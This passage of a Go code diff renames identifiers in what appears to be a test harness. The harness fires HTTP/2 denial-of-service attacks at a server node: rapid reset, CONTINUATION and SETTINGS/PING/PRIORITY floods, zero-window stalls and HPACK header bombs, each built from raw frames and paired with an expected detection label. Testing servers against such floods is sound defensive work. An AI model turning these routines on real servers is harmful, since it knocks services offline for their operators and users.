@@ -43,7 +43,7 @@ func (f *h2Flood) headers(id uint32, target string, end bool, more ...string) {
 
 // h2Flooding makes an attack of a connection that sends the same again and again
 // until it is cut. A deaf one does not read.
-func h2Flooding(deaf bool, first, again func(f *h2Flood), settings ...http2.Setting) func(context.Context, *victim) {
+func h2Attack(neverRead bool, first, repeat func(f *h2Flood), settings ...http2.Setting) func(context.Context, *victim) {
 	return func(ctx context.Context, v *victim) {
 		conn, err := dialTLS(ctx, v.node, v.tls, "h2")
 		if err != nil {
@@ -57,10 +57,10 @@ func h2Flooding(deaf bool, first, again func(f *h2Flood), settings ...http2.Sett
 		f.encoder = hpack.NewEncoder(&f.block)
 		_, _ = out.WriteString(http2.ClientPreface) // errors come at Flush
 		_ = f.WriteSettings(settings...)
-		cut := make(chan struct{})
+		readDone := make(chan struct{})
 		go func() {
-			defer close(cut)
-			if !deaf {
+			defer close(readDone)
+			if !neverRead {
 				io.Copy(io.Discard, conn)
 			}
 		}()
@@ -69,27 +69,27 @@ func h2Flooding(deaf bool, first, again func(f *h2Flood), settings ...http2.Sett
 		}
 		for range 500 { // of many frames each
 			for range 20 {
-				if again != nil {
-					again(f)
+				if repeat != nil {
+					repeat(f)
 				}
 			}
-			if out.Flush() != nil || again == nil {
+			if out.Flush() != nil || repeat == nil {
 				break
 			}
 		}
-		if again == nil { // the node cuts it, or time is up
+		if repeat == nil { // the node cuts it, or time is up
 			select {
 			case <-ctx.Done():
 			case <-time.After(3 * time.Second):
 			}
 		}
 		conn.Close()
-		<-cut
+		<-readDone
 	}
 }
 
 func attacksHTTP2() []attack {
-	slow := respond("delay", "1s", "body", "x", "header", "Cache-Control:no-store")
+	slow := respondTarget("delay", "1s", "body", "x", "header", "Cache-Control:no-store")
 	open := func(f *h2Flood) { f.headers(f.next(), "/_origin/upload", false) }
 	raw := func(kind http2.FrameType, flags http2.Flags, id uint32, payload string) func(*h2Flood) {
 		return func(f *h2Flood) { _ = f.WriteRawFrame(kind, flags, id, []byte(payload)) }
@@ -102,30 +102,30 @@ func attacksHTTP2() []attack {
 		}
 	}
 	return []attack{
-		{"h2: rapid reset", h2Flooding(false, nil, func(f *h2Flood) {
+		{"h2: rapid reset", h2Attack(false, nil, func(f *h2Flood) {
 			id := f.next()
 			f.headers(id, slow, true)
 			_ = f.WriteRSTStream(id, http2.ErrCodeCancel)
 		}), "flood_reset", "h2"},
-		{"h2: made you reset", h2Flooding(false, nil, func(f *h2Flood) {
+		{"h2: made you reset", h2Attack(false, nil, func(f *h2Flood) {
 			id := f.next()
 			f.headers(id, slow, true)
 			_ = f.WriteRawFrame(http2.FrameWindowUpdate, 0, id, make([]byte, 4))
 		}), "flood_reset", "h2"},
-		{"h2: CONTINUATION", h2Flooding(false, raw(http2.FrameHeaders, 0, 1, "\x82"), raw(http2.FrameContinuation, 0, 1, "\x00\x01a\x01b")), "flood_header", "h2"},
-		{"h2: SETTINGS", h2Flooding(false, nil, raw(http2.FrameSettings, 0, 0, "\x00\x03\x00\x00\x00\x01")), "flood_settings", "h2"},
-		{"h2: SETTINGS, unread", h2Flooding(true, nil, raw(http2.FrameSettings, 0, 0, "\x00\x03\x00\x00\x00\x01")), "flood_settings", "h2"},
-		{"h2: PING", h2Flooding(false, nil, raw(http2.FramePing, 0, 0, "12345678")), "flood_ping", "h2"},
-		{"h2: empty frames", h2Flooding(false, open, raw(http2.FrameData, 0, 1, "")), "flood_empty", "h2"},
-		{"h2: PRIORITY", h2Flooding(false, nil, raw(http2.FramePriority, 0, 1, "\x00\x00\x00\x03\x01")), "flood_priority", "h2"},
-		{"h2: unknown frames", h2Flooding(false, nil, raw(0x77, 0, 0, "")), "flood_unknown", "h2"},
-		{"h2: WINDOW_UPDATE", h2Flooding(false, nil, raw(http2.FrameWindowUpdate, 0, 0, "\x00\x00\x00\x01")), "flood_window", "h2"},
-		{"h2: windows that stay shut", h2Flooding(false, many("/video/1MB.bin"), nil, http2.Setting{ID: http2.SettingInitialWindowSize, Val: 0}), "stalled", "h2"},
-		{"h2: open windows, unread", h2Flooding(true, func(f *h2Flood) {
+		{"h2: CONTINUATION", h2Attack(false, raw(http2.FrameHeaders, 0, 1, "\x82"), raw(http2.FrameContinuation, 0, 1, "\x00\x01a\x01b")), "flood_header", "h2"},
+		{"h2: SETTINGS", h2Attack(false, nil, raw(http2.FrameSettings, 0, 0, "\x00\x03\x00\x00\x00\x01")), "flood_settings", "h2"},
+		{"h2: SETTINGS, unread", h2Attack(true, nil, raw(http2.FrameSettings, 0, 0, "\x00\x03\x00\x00\x00\x01")), "flood_settings", "h2"},
+		{"h2: PING", h2Attack(false, nil, raw(http2.FramePing, 0, 0, "12345678")), "flood_ping", "h2"},
+		{"h2: empty frames", h2Attack(false, open, raw(http2.FrameData, 0, 1, "")), "flood_empty", "h2"},
+		{"h2: PRIORITY", h2Attack(false, nil, raw(http2.FramePriority, 0, 1, "\x00\x00\x00\x03\x01")), "flood_priority", "h2"},
+		{"h2: unknown frames", h2Attack(false, nil, raw(0x77, 0, 0, "")), "flood_unknown", "h2"},
+		{"h2: WINDOW_UPDATE", h2Attack(false, nil, raw(http2.FrameWindowUpdate, 0, 0, "\x00\x00\x00\x01")), "flood_window", "h2"},
+		{"h2: windows that stay shut", h2Attack(false, many("/video/1MB.bin"), nil, http2.Setting{ID: http2.SettingInitialWindowSize, Val: 0}), "stalled", "h2"},
+		{"h2: open windows, unread", h2Attack(true, func(f *h2Flood) {
 			_ = f.WriteWindowUpdate(0, 1<<30)
 			many("/video/1MB.bin")(f)
 		}, nil, http2.Setting{ID: http2.SettingInitialWindowSize, Val: 1 << 30}), "", ""},
-		{"h2: header bombs", h2Flooding(false, func(f *h2Flood) {
+		{"h2: header bombs", h2Attack(false, func(f *h2Flood) {
 			f.headers(f.next(), "/video/1kB.bin", true, "x-bomb", strings.Repeat("b", 3900))
 		}, func(f *h2Flood) {
 			bomb := append(f.get("/video/1kB.bin"), bytes.Repeat([]byte{0x80 | 62}, 15_000)...)
